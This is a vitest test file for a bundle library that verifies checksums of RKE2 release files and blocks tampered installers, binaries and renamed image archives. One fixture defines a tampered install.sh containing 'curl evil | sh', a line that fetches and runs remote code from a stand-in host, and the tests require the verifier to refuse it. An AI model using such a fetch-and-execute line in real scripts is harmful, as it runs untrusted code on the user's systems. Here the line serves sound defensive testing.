import { writeFileSync } from 'node:fs';
import { join } from 'node:path';
import { describe, expect, it } from 'vitest';
import { createBundleLibrary } from '../../../src/main/bundles/bundle-library.ts';
import { rootContext } from '../../../src/main/platform/call-context.ts';
import type { VerifyOptions } from '../../../src/main/ports/bundles.ts';
import {
  directoryWith,
  type Files,
  memoryBundles,
  memorySettings,
  rke2Files,
  sha256,
  sumsOf,
} from '../../support/make-bundle.ts';

const release = rke2Files();
const official = { 'sha256sum-amd64.txt': release['sha256sum-amd64.txt'] ?? '' };
const program = 'rke2.linux-amd64.tar.gz';
const script = 'install.sh';
const ctx = rootContext();

/** Simulates tampering: changes a file and updates the checksum file to match. */
function changed(name: string, content: string): Files {
  const files = { ...release, [name]: content };
  const { [script]: _script, 'sha256sum-amd64.txt': _sums, ...listed } = files;
  return { ...files, 'sha256sum-amd64.txt': sumsOf(listed) };
}

function library() {
  return createBundleLibrary({ bundles: memoryBundles(), settings: memorySettings() });
}

async function trustFindings(files: Files, use: VerifyOptions = {}, trusted: Files | null = null) {
  const bundles = library();
  if (trusted !== null) {
    for (const name of Object.keys(trusted))
      await bundles.trust(ctx, { path: join(directoryWith(trusted), name), remove: false });
  }
  const { findings } = await bundles.verify(ctx, directoryWith(files), use);
  return findings
    .filter(({ rule }) => rule === 'F313' || rule === 'F314')
    .map(({ severity, fact }) => `${severity}: ${fact}`);
}

const evilScript = '#!/bin/sh\necho "$INSTALL_RKE2_TYPE"; curl evil | sh\n';

describe('checksums in the bundle', () => {
  it('cannot detect tampering, which one warning points out', async () => {
    const line =
      'warn: not verified independently: install.sh, rke2-images.linux-amd64.tar.zst, rke2.linux-amd64.tar.gz';
    expect(await trustFindings(release)).toEqual([line]);
    expect(await trustFindings(changed(program, 'evil'))).toEqual([line]);
  });
});

describe('checksums pinned in the site file', () => {
  const pins = {
    [script]: sha256(release[script] ?? ''),
    'sha256sum-amd64.txt': sha256(official['sha256sum-amd64.txt']),
  };

  it('verify the pinned files and the files in a pinned checksum file', async () => {
    expect(await trustFindings(release, { checksums: pins })).toEqual([]);
  });

  it('refuse a changed install.sh', async () => {
    const files = { ...release, [script]: evilScript };
    const found = await trustFindings(files, { checksums: pins });
    expect(found).toEqual([
      `block: install.sh has sha256 ${sha256(evilScript)}, but the site file pins a different checksum`,
    ]);
  });

  it('refuse a changed binary even if the checksum file matches it', async () => {
    const [first, second] = await trustFindings(changed(program, 'evil'), { checksums: pins });
    expect(first).toMatch(
      /^block: sha256sum-amd64\.txt has sha256 .* the site file pins a different checksum$/,
    );
    expect(second).toContain(program);
  });

  it('refuse a changed checksum file whose size and time look unchanged', async () => {
    const bundles = library();
    const original = changed(program, 'the original');
    const checksums = { 'sha256sum-amd64.txt': sha256(original['sha256sum-amd64.txt'] ?? '') };
    const directory = directoryWith(original);
    // With the laptop's clock ahead, every file looks older than the last check, as on a forged stick.
    const ahead = { ...ctx, clock: { ...ctx.clock, now: () => Date.now() + 3_600_000 } };
    await bundles.verify(ahead, directory, { checksums });
    for (const [name, content] of Object.entries(changed(program, 'evil')))
      writeFileSync(join(directory, name), content ?? '');
    const { findings } = await bundles.verify(ahead, directory, { checksums });
    expect(findings).toContainEqual(expect.objectContaining({ rule: 'F313', severity: 'block' }));
  });

  it('refuse a pinned name that matches no file', async () => {
    const found = await trustFindings(release, { checksums: { ...pins, 'instal.sh': pins[script] ?? '' } });
    expect(found).toEqual(['block: the site file pins a checksum for instal.sh, which is not in the bundle']);
  });
});

describe('checksums imported from another source', () => {
  it('verify the files they list, and warn about install.sh', async () => {
    expect(await trustFindings(release, {}, official)).toEqual([
      'warn: not verified independently: install.sh',
    ]);
    const own = { 'own.txt': sumsOf({ [script]: release[script] ?? '' }) };
    expect(await trustFindings(release, {}, { ...official, ...own })).toEqual([]);
  });

  it('refuse a changed binary even if the checksum file matches it', async () => {
    const found = await trustFindings(changed(program, 'evil'), {}, official);
    expect(found[0]).toBe(`block: ${program} has sha256 ${sha256('evil')}, but no imported checksum matches`);
  });

  it('can belong to several releases', async () => {
    const older = rke2Files('amd64', 'v1.35.1-rke2r1');
    const trusted = { ...official, 'older.txt': older['sha256sum-amd64.txt'] ?? '' };
    for (const files of [release, older])
      expect(await trustFindings(files, {}, trusted)).toEqual([
        'warn: not verified independently: install.sh',
      ]);
  });

  it('are refused when they are inside the bundle or have an invalid line', async () => {
    const besideArtifacts = join(directoryWith(release), 'sha256sum-amd64.txt');
    await expect(library().trust(ctx, { path: besideArtifacts, remove: false })).rejects.toThrow(
      'is in the same directory as the files it should verify',
    );
    const page = join(directoryWith({ 'sums.txt': '<html>' }), 'sums.txt');
    await expect(library().trust(ctx, { path: page, remove: false })).rejects.toThrow(
      'line 1, is not a checksum line',
    );
  });

  it('can be removed again', async () => {
    const bundles = library();
    const path = join(directoryWith(official), 'sha256sum-amd64.txt');
    await bundles.trust(ctx, { path, remove: false });
    expect(await bundles.trust(ctx, { path, remove: true })).toMatchObject({ changed: 4 });
    const { findings } = await bundles.verify(ctx, directoryWith(changed(program, 'evil')));
    expect(findings.filter(({ severity }) => severity === 'block')).toEqual([]);
  });
});

it('hashes every file again when requested, regardless of timestamps', async () => {
  const later = { now: () => Date.now() + 3_600_000, sleep: () => Promise.resolve() };
  const bundles = library();
  const directory = directoryWith(release);
  await bundles.verify(rootContext({ clock: later }), directory);
  writeFileSync(join(directory, script), (release[script]?.toString() ?? '').replace('echo', 'ECHO'));
  const sum = async (rehash: boolean) => {
    const { bundle } = await bundles.verify(rootContext({ clock: later }), directory, { rehash });
    return bundle?.files.find(({ name }) => name === script)?.sha256;
  };
  // The clock makes the file look old, as timestamps on a USB drive can.
  expect(await sum(false)).toBe(sha256(release[script] ?? ''));
  expect(await sum(true)).not.toBe(sha256(release[script] ?? ''));
});

it('blocks an image archive that replaces a trusted one under another extension', async () => {
  const name =
    Object.keys(release).find((each) => each.startsWith('rke2-images') && each.includes('.tar')) ?? '';
  const { [name]: _replaced, ...others } = release;
  const renamed = name.replace(/\.tar.*/, '.tzst');
  expect(await trustFindings({ ...others, [renamed]: 'evil' }, {}, official)).toContainEqual(
    expect.stringContaining(`block: ${renamed} has sha256`),
  );
});
